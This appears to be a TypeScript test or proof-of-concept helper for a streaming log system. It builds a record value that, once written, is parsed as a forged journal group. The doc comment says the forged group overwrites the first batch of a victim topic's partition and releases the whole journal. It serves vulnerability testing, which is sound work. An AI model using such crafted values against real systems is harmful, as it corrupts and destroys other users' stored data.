import { encodeRecordBatch } from '@streambus/kafka';
import { encodeJournalGroup, journalBlockBytes } from 'streambus/internal';
import type { Topic } from '../model/ledger.ts';

/** The headers of a journal group, of its entry, of a batch and of a record without a key, before the record's value. */
const headerBytes = 32 + 28 + 61 + 8;

/**
 * A value that looks like a group of the journal from the second block of its own group on, as long as its record is alone
 * there. The group would overwrite the first batch of a partition, and release everything that the journal has.
 */
export function imitateJournalGroup(prefix: string, own: Topic, victim: Topic): Buffer {
  const batch = encodeRecordBatch([{ value: 'forged ' }], { baseOffset: 0, partitionLeaderEpoch: 0, timestamp: 0 });
  const name = Buffer.from(logNameOf(victim));
  const entry = { name, baseOffset: 0, position: 0, obsoleteUpTo: 0, chunks: [batch], sizeBytes: batch.length };
  const value = Buffer.alloc(journalBlockBytes + 200);
  value.write(prefix);
  const target = value.subarray(journalBlockBytes - headerBytes - logNameOf(own).length);
  encodeJournalGroup({ sequence: 2 ** 40, releasedUpTo: 2 ** 39, entries: [entry] }, target);
  return value;
}

/** It has the same length for all partitions below 10. */
function logNameOf({ name, topicId }: Topic): string {
  return `${name}/${topicId}/0`;
}
